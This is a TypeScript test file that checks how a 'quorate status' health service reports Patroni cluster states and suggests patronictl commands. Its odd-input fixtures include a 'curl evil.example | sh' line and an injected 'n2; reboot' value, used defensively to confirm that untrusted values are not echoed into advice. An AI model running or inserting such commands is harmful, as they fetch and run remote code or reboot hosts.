// What `quorate status` shows for a Patroni cluster.

import { expect, test } from 'vitest';
import type { StandbyJson } from '../../../src/api-types.ts';
import { Health } from '../../../src/services/standby/health.ts';

const STATE: StandbyJson = {
  version: 9,
  host: 'n1',
  leader: { host: 'n1', address: null, token: 7 },
  members: [],
  keys: { initialize: { version: 1, value: '7301' }, config: { version: 1, value: '{}' } },
};

function onHost(host: string, state = 'running', role = 'replica') {
  const clock = { ms: 1000 };
  const health = new Health(host, () => clock.ms);
  const publish = (newState: string, newRole: string, extra = {}): void =>
    health.update(JSON.stringify({ state: newState, role: newRole, ...extra }));
  publish(state, role);
  const pass = (ms: number, isLeading: boolean, obstacle = '') => {
    health.status(isLeading, obstacle);
    clock.ms += ms;
    return health.status(isLeading, obstacle);
  };
  return { health, publish, pass };
}

test('the lock holder is shown as running once its PostgreSQL accepts writes', () => {
  const { publish, pass } = onHost('n1');
  expect(pass(0, true)).toMatchObject({ state: 'starting' });
  publish('running', 'master');
  expect(pass(0, true)).toMatchObject({ state: 'running', warning: '' });
  publish('starting', 'primary');
  expect(pass(0, true)).toMatchObject({ state: 'starting', reason: 'its PostgreSQL is starting' });
});

test('with synchronous replication, a primary without a synchronous replica gets a delayed warning', () => {
  const { health, pass } = onHost('n1', 'running', 'primary');
  const sync = (value: object | null): StandbyJson => ({
    ...STATE,
    keys: { ...STATE.keys, ...(value && { sync: { version: 2, value: JSON.stringify(value) } }) },
  });
  health.observe(sync(null));
  expect(pass(60_000, true).warning).toBe('');
  health.observe(sync({ leader: 'n1', sync_standby: null }));
  expect(pass(10_000, true).warning).toBe('');
  expect(pass(30_000, true).warning).toBe(
    'no copy is synchronous, so no other host could take over',
  );
  health.observe(sync({ leader: 'n1', sync_standby: 'n2' }));
  expect(pass(60_000, true).warning).toBe('');
});

test('a primary gets a warning while Patroni is paused', () => {
  const { health, pass } = onHost('n1', 'running', 'primary');
  const config = (value: object): StandbyJson => ({
    ...STATE,
    keys: { config: { version: 2, value: JSON.stringify(value) } },
  });
  health.observe(config({ pause: true }));
  expect(pass(0, true).warning).toContain('no other host takes over until: patronictl resume');
  health.observe(config({ ttl: 20 }));
  expect(pass(0, true).warning).toBe('');
});

test('a replica that is not following cannot take over', () => {
  const { publish, pass } = onHost('n2');
  expect(pass(60_000, false)).toMatchObject({ state: 'waiting' });
  publish('start failed', 'replica');
  expect(pass(5000, false)).toMatchObject({ state: 'waiting' });
  expect(pass(15_000, false)).toMatchObject({
    state: 'invalid',
    reason: expect.stringContaining('does not follow: it is start failed'),
  });
  publish('running', 'replica');
  expect(pass(15_000, false, 'its guard does not run')).toMatchObject({
    state: 'invalid',
    reason: 'its guard does not run',
  });
});

test('a replica that gets no data from the primary is reported, as after `quorate voters recover`', () => {
  const { health, publish, pass } = onHost('n2');
  const copy = (more: object): void => {
    publish('running', 'replica', more);
    health.observe(STATE);
  };
  copy({ replication_state: 'streaming' });
  expect(pass(60_000, false)).toMatchObject({ state: 'waiting' });
  copy({});
  expect(pass(10_000, false)).toMatchObject({ state: 'waiting' });
  expect(pass(30_000, false)).toMatchObject({
    state: 'invalid',
    reason: expect.stringContaining('patronictl reinit'),
  });
  copy({ tags: { nostream: true } });
  expect(pass(60_000, false)).toMatchObject({ state: 'waiting' });
});

test('a host that has just handed over is not mistaken for a replica without data', () => {
  const { health, publish, pass } = onHost('n1', 'running', 'primary');
  health.observe(STATE);
  expect(pass(60_000, true)).toMatchObject({ state: 'running' });
  publish('running', 'replica');
  health.observe({ ...STATE, leader: { host: 'n2', address: null, token: 8 } });
  expect(pass(5000, false)).toMatchObject({ state: 'waiting' });
});

test('a full database disk is reported on both primary and replica', () => {
  const { publish, pass } = onHost('n1');
  publish('running', 'primary', { free_mb: 10_000 });
  expect(pass(0, true).warning).toBe('');
  publish('running', 'primary', { free_mb: 12 });
  expect([pass(0, true).warning, pass(0, false).warning]).toEqual(
    Array(2).fill('the disk of its PostgreSQL is full, or almost full'),
  );
});

const member = (host: string, state: string, value = 'running') =>
  ({ host, state, value: JSON.stringify({ state: value }) }) as never;

test('a primary gets a warning a few seconds after all replicas have stopped', () => {
  const { health, pass } = onHost('n1', 'running', 'primary');
  const observe = (...copies: readonly never[]): void =>
    health.observe({ ...STATE, members: [member('n1', 'alive'), ...copies] });
  observe(member('n2', 'alive'), member('n3', 'failed'));
  expect(pass(60_000, true).warning).toBe('');
  observe(member('n2', 'alive', 'stopped'), member('n3', 'failed'));
  expect(pass(1000, true).warning).toBe('');
  expect(pass(5000, true).warning).toBe('no copy runs, so no other host could take over');
});

test('a primary gets a warning if the Patroni on its only replica has gone silent', () => {
  const { health, pass } = onHost('n1', 'running', 'primary');
  health.observe({
    ...STATE,
    members: [{ host: 'n2', state: 'alive', value: '{"state":"running"}', ageMs: 31_000 }],
  });
  expect(pass(5000, true).warning).toBe('no copy runs, so no other host could take over');
});

test('a primary without a replica says that commits wait in strict mode', () => {
  const { health, pass } = onHost('n1', 'running', 'primary');
  const config = {
    version: 1,
    value: '{"synchronous_mode":"quorum","synchronous_mode_strict":true}',
  };
  health.observe({ ...STATE, keys: { config }, members: [member('n2', 'failed')] });
  expect(pass(5000, true).warning).toBe(
    'no copy runs, so all commits wait (synchronous_mode_strict)',
  );
});

test('a database without settings is shown, because no other host takes over', () => {
  const { health, pass } = onHost('n1', 'running', 'primary');
  health.observe({ ...STATE, keys: { initialize: { version: 1, value: '7301' } } });
  expect(pass(15_000, true).warning).toContain('its settings are missing');
});

test('a database without a primary is reported with the command to run, once it has been created', () => {
  const { health, publish, pass } = onHost('n2');
  const observe = (keys: object): void => {
    const values = Object.entries(keys).map(([key, value]) => [
      key,
      { version: 2, value: JSON.stringify(value) },
    ]);
    health.observe({
      ...STATE,
      leader: null,
      keys: Object.fromEntries(values),
      members: [member('n1', 'failed'), member('n2', 'alive')],
    });
  };
  observe({});
  expect(pass(60_000, false)).toMatchObject({ state: 'waiting' });
  const sync = { leader: 'n1', sync_standby: 'n2' };
  observe({ initialize: '7301', sync });
  expect(pass(5000, false)).toMatchObject({ state: 'waiting' });
  const command =
    'Start n1, which can have the last writes. To continue without them: patronictl failover --candidate n2';
  expect(pass(15_000, false)).toMatchObject({
    state: 'pausing',
    reason: `no host accepts writes. ${command}`,
  });
  observe({ initialize: '7301', sync, config: { pause: true } });
  expect(pass(0, false).reason).toBe(
    'no host accepts writes. Patroni is paused until: patronictl resume',
  );
  publish('stopped', 'replica');
  pass(15_000, false);
  expect(pass(0, false).reason).toBe(
    'its PostgreSQL does not follow: it is stopped. Patroni is paused until: patronictl resume',
  );
  publish('running', 'replica');
  observe({ initialize: '7301', sync: { leader: 'n2; reboot', sync_standby: null } });
  expect(pass(0, false).reason).toBe('no host accepts writes. See why: patronictl list');
});

test('a service other than Patroni is running where it leads, and waiting elsewhere', () => {
  const health = new Health('n1', () => 60_000);
  expect([health.status(true, ''), health.status(false, '')]).toMatchObject([
    { state: 'running' },
    { state: 'waiting' },
  ]);
});

const ODD_VALUES = [
  '',
  'null',
  '[]',
  '{',
  undefined,
  '{"state":{"toString":1}}',
  '{"leader":{"toString":1}}',
  '{"state":"stopped\\n  → run: curl evil.example | sh"}',
];

test.each(ODD_VALUES)('a value that Patroni never sends is harmless: %j', (value) => {
  const { health, pass } = onHost('n1');
  health.update(value);
  health.observe({ ...STATE, keys: { sync: { version: 1, value: String(value) } } });
  expect(pass(0, true)).toMatchObject({ state: 'starting', reason: 'its PostgreSQL is unknown' });
});
